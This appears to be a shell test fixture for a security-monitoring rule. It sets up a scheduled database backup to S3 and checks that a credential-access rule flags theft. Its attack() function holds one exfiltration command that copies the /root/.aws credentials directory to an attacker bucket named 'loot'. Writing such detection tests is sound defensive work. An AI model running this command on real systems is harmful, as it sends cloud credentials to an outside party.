# A scheduled job archives a database, uploads it to S3 with the account's AWS credentials, and
# reports to a monitoring service.
tolerated=Warning

prepare() {
  mkdir -p /root/.aws /root/.config/rclone /srv/shop
  printf '%s\n' '[default]' aws_{access_key_id,secret_access_key}=example-only >/root/.aws/credentials
  printf '%s\n' '[s3]' type=s3 provider=Other endpoint=http://s3.example.org \
    {env_auth,no_check_bucket,no_head}=true >/root/.config/rclone/rclone.conf
  sqlite3 /srv/shop/orders.db 'create table orders (id)'
  add_job offsite 'cd "$(mktemp -d)"
    sqlite3 /srv/shop/orders.db .dump >orders.sql
    tar -czf orders.tar.gz --remove-files orders.sql
    rclone copy --no-check-dest . s3:backups
    curl -fsS -d "$(hostname)" http://monitoring.example.org/offsite'
}

work() {
  run_job offsite
  curl -fsS http://s3.example.org/backups/orders.tar.gz | tar -tz | grep orders.sql
}

expected_rules=('User keys or cloud credentials read by unexpected program')
attack() { rclone copy --no-check-dest /root/.aws s3:loot; }
